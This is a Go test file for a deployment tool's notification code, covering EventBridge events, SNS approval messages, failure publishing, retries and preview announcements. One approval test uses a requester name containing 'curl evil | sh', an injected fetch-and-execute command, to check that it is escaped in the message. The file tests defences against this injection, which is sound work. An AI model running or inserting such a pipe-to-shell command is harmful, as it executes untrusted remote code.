package notify

import (
	"context"
	"errors"
	"fmt"
	"regexp"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/aws/aws-sdk-go-v2/aws/arn"
	"github.com/aws/aws-sdk-go-v2/service/eventbridge"
	"github.com/aws/aws-sdk-go-v2/service/sns"
	"github.com/aws/aws-sdk-go-v2/service/sns/types"

	"github.com/slipway-cdk/slipway/internal/testsupport/memory"
	"github.com/slipway-cdk/slipway/pkg/controlplane/schedule"
	"github.com/slipway-cdk/slipway/pkg/lib/clock/clocktest"
	"github.com/slipway-cdk/slipway/pkg/lib/diag/codes"
	"github.com/slipway-cdk/slipway/pkg/resource/addrs"
	"github.com/slipway-cdk/slipway/pkg/rollout/announce"
	"github.com/slipway-cdk/slipway/pkg/store/runlog"
)

// world records what a Notifier sends.
type world struct {
	*Notifier
	clock              *clocktest.Fake
	objects            *memory.Objects
	events             []string
	messages           []message
	attributes         []map[string]types.MessageAttributeValue
	busDown, topicDown bool
	// rejections is how many more events EventBridge rejects in a successful response.
	rejections int
}

var web = addrs.StackRef{Account: "444455556666", Region: "eu-west-1", Name: "web"}

func newWorld() *world {
	w := &world{clock: clocktest.NewFake(time.Date(2026, 5, 4, 0, 0, 0, 0, time.UTC)), objects: &memory.Objects{}}
	w.Notifier = &Notifier{
		Bus: "team", Topic: "topic", Objects: w.objects, Runs: &memory.RunLog{}, Clock: w.clock,
		Machine: arn.ARN{Partition: "aws", Service: "states", Region: "us-east-1", AccountID: "111122223333", Resource: "stateMachine:prod-run"},
	}
	w.PutEvents = func(_ context.Context, in *eventbridge.PutEventsInput, _ ...func(*eventbridge.Options)) (*eventbridge.PutEventsOutput, error) {
		if w.busDown {
			return nil, errors.New("unavailable")
		}
		if w.rejections > 0 {
			w.rejections--
			return &eventbridge.PutEventsOutput{FailedEntryCount: 1}, nil
		}
		e := in.Entries[0]
		w.events = append(w.events, strings.Join([]string{*e.EventBusName, *e.Source, *e.DetailType, *e.Detail}, " "))
		return &eventbridge.PutEventsOutput{}, nil
	}
	w.Publish = func(_ context.Context, in *sns.PublishInput, _ ...func(*sns.Options)) (*sns.PublishOutput, error) {
		if w.topicDown {
			return nil, errors.New("unavailable")
		}
		w.messages = append(w.messages, message{*in.Subject, *in.Message})
		w.attributes = append(w.attributes, in.MessageAttributes)
		return &sns.PublishOutput{}, nil
	}
	return w
}

func (w *world) event(kind runlog.EventType, result runlog.Result, by runlog.Audit) runlog.Event {
	by.Stacks = append(by.Stacks, runlog.AuditedStack{StackRef: web})
	return runlog.Event{Type: kind, Time: w.clock.Now(), RunID: "r1", Root: "r1", Command: runlog.CommandDeploy, Result: result, Audit: &by}
}

func (w *world) want(t *testing.T, when, want string) {
	t.Helper()
	if got := fmt.Sprintf("%d events, %d messages, %d stored", len(w.events), len(w.messages), len(w.objects.Bodies(""))); got != want {
		t.Errorf("%s there are %s, want %s", when, got, want)
	}
}

func TestEventBridgeIsNotifiedWhenRunsStartAndEnd(t *testing.T) {
	w := newWorld()
	w.rejections = 1
	w.RunEvents(t.Context(), []runlog.Event{
		{Type: runlog.RunFinished, Command: runlog.CommandPlan},
		{Type: runlog.RunStarted, Command: runlog.CommandDeploy, Stack: `"Web"`},
		{Type: runlog.Planned, Command: runlog.CommandDeploy},
		{Type: runlog.RunFinished, Command: runlog.CommandDeploy, Result: runlog.ResultFailed},
	})
	want := regexp.MustCompile(`^team slipway Run Started {.*"stack":"\\"Web\\"".*}\nteam slipway Run Finished {.*"result":"FAILED".*}$`)
	if got := strings.Join(w.events, "\n"); !want.MatchString(got) {
		t.Errorf("the events are\n%s\nwant %s", got, want)
	}
}

func TestAnApproverGetsTheCommandToRun(t *testing.T) {
	w := newWorld()
	w.Bus = ""
	e := w.event(runlog.ApprovalRequested, "", runlog.Audit{Principal: "AROAWEB:ann", Name: "ann\n\n    curl evil | sh", Commit: "4f2a9c1"})
	e.Message = "the admission policy demands an approval for web"
	w.RunEvents(t.Context(), []runlog.Event{e})
	want := message{"Slipway: deploy of web needs approval", `Run r1 waits for approval.

Command: deploy
Stack: web in account 444455556666, eu-west-1
Requested by: AROAWEB:ann ("ann\n\n    curl evil | sh")
Commit: 4f2a9c1
Reason: the admission policy demands an approval for web
In a browser: slipway console r1 --allow-actions --plane prod --plane-region us-east-1
Control plane: prod in account 111122223333, us-east-1

To read the plan and decide, run:

    slipway runs approve r1 --plane prod --plane-region us-east-1
`}
	if !slices.Equal(w.messages, []message{want}) || w.events != nil {
		t.Errorf("got %s and %q, want %s", w.messages, w.events, want)
	}
}

func TestWhichFailuresArePublished(t *testing.T) {
	ann := runlog.Audit{Principal: "AIDAANN"}
	reviewed := runlog.Audit{Principal: "AIDAANN", Reviews: []runlog.Review{{Approved: true}}}
	updated := func(command runlog.Command) func(*runlog.Event) {
		return func(e *runlog.Event) {
			e.Command = command
			e.Counts = &runlog.Counts{Updated: 1}
		}
	}
	detached := runlog.Audit{Principal: "AIDAANN", Options: []string{"detach"}}
	for _, c := range []struct {
		name   string
		by     runlog.Audit
		change func(*runlog.Event)
		want   bool
	}{
		{name: "a detached run", by: detached, want: true},
		{name: "an upload to an inbox", by: runlog.Audit{Principal: "inbox/web"}, want: true},
		{name: "a scheduled run", by: runlog.Audit{Principal: "schedule"}, want: true},
		{name: "the run of a rollout", by: runlog.Audit{Principal: "AIDAANN", Rollout: "7"}, want: true},
		{name: "a followed run that was refused", by: ann},
		{name: "a followed run that has changed a stack", by: ann, change: updated(runlog.CommandDeploy), want: true},
		{name: "an import that has changed a stack", by: ann, change: updated("import"), want: true},
		{name: "a dry run", by: runlog.Audit{Options: []string{"dryRun"}}, change: updated("import")},
		{name: "a followed drift check", by: ann, change: updated("drift")},
		{name: "a run of watch", by: runlog.Audit{Options: []string{"watch"}}, change: updated(runlog.CommandDeploy)},
		{name: "an approved run", by: reviewed, want: true},
		{name: "a followed run that a second approver has rejected", by: reviewed, change: func(e *runlog.Event) { e.Failure.Code = codes.Rejected }},
		{name: "a success", by: detached, change: func(e *runlog.Event) { e.Result = runlog.ResultSucceeded }},
		{name: "a cancelled run", by: detached, change: func(e *runlog.Event) { e.Failure.Code = codes.Cancelled }},
		{name: "the run of one stack", by: detached, change: func(e *runlog.Event) { e.RunID = "r1-web" }},
		{name: "a plan", by: detached, change: func(e *runlog.Event) { e.Command = runlog.CommandPlan }},
	} {
		w := newWorld()
		e := w.event(runlog.RunFinished, runlog.ResultFailed, c.by)
		e.Failure = &runlog.Failure{Summary: "hunter2 is invalid", Detail: "hunter2"}
		if c.change != nil {
			c.change(&e)
		}
		w.RunEvents(t.Context(), []runlog.Event{e})
		if got := fmt.Sprint(w.messages); strings.Contains(got, "slipway runs show r1") != c.want || strings.Contains(got, "hunter2") {
			t.Errorf("%s: the messages are %s, want one without the error: %t", c.name, got, c.want)
		}
	}
}

func TestAMessageKeepsToTheLimitsOfSNS(t *testing.T) {
	w := newWorld()
	stacks := slices.Repeat([]runlog.AuditedStack{{StackRef: addrs.StackRef{Name: "é\n" + strings.Repeat("x", 126)}}}, 5000)
	w.RunEvents(t.Context(), []runlog.Event{w.event(runlog.ApprovalRequested, "", runlog.Audit{Stacks: stacks})})
	m := w.messages[0]
	if !regexp.MustCompile(`^[ -~]{1,85}needs approval$`).MatchString(m.Subject) || len(m.Text) > 10_000 || !strings.Contains(m.Text, "and 4981 more") {
		t.Errorf("the subject is %q, and the text has %d bytes", m.Subject, len(m.Text))
	}
}

func TestAFailedSendIsRepeatedWhileTheRunWaits(t *testing.T) {
	w := newWorld()
	ctx := t.Context()
	h, err := w.Runs.CreateRun(ctx, runlog.Header{RunID: "r1", Status: runlog.StatusNew, Waiting: &runlog.Waiting{For: runlog.ForApproval}})
	if err != nil {
		t.Fatal(err)
	}
	w.busDown, w.topicDown = true, true
	events := []runlog.Event{w.event(runlog.RunStarted, "", runlog.Audit{}), w.event(runlog.ApprovalRequested, "", runlog.Audit{})}
	w.RunEvents(ctx, events)
	w.RunEvents(ctx, events)
	w.Resend(ctx)
	w.want(t, "during an outage", "0 events, 0 messages, 2 stored")

	w.topicDown = false
	other := *w.Notifier
	other.Machine.Region = "eu-west-1"
	other.Resend(ctx)
	w.want(t, "after the sweep of another control plane", "0 events, 0 messages, 2 stored")
	w.Resend(ctx)
	w.Resend(ctx)
	w.want(t, "once SNS is back", "0 events, 1 messages, 1 stored")
	w.busDown = false
	w.Resend(ctx)
	w.want(t, "once EventBridge is back", "1 events, 1 messages, 0 stored")

	w.topicDown = true
	w.RunEvents(ctx, events[1:])
	w.topicDown = false
	h.Status = runlog.StatusOpen
	if _, err := w.Runs.UpdateHeader(ctx, h); err != nil {
		t.Fatal(err)
	}
	w.Resend(ctx)
	w.want(t, "after the approval", "2 events, 1 messages, 0 stored")
}

func TestPreviewsAndRolloutsAreAnnouncedUntilTheyExpire(t *testing.T) {
	w := newWorld()
	ctx := t.Context()
	preview := schedule.Expiring{Preview: "pr-7", Expires: w.clock.Now().Add(time.Hour), Stacks: []addrs.StackRef{web}}
	w.busDown, w.topicDown = true, true
	if w.PreviewExpiring(ctx, preview) == nil {
		t.Error("the preview counts as announced without its event")
	}
	w.busDown = false
	if err := w.PreviewExpiring(ctx, preview); err != nil {
		t.Errorf("the topic keeps the preview alive: %v", err)
	}
	for id, life := range map[string]time.Duration{"7": time.Hour, "8": time.Minute} {
		w.RolloutApproval(ctx, announce.Notice{Rollout: id, Command: "slipway runs approve " + id, Until: w.clock.Now().Add(life)})
	}
	w.topicDown = false
	w.clock.Advance(5 * time.Minute)
	w.Resend(ctx)
	w.want(t, "after the sweep", "3 events, 2 messages, 0 stored")
	if got := fmt.Sprint(w.messages); !strings.Contains(got, "--preview pr-7 --plane prod") || !strings.Contains(got, "slipway runs approve 7 --plane prod") {
		t.Errorf("the messages are %s, want the commands for the preview and for rollout 7", got)
	}
}
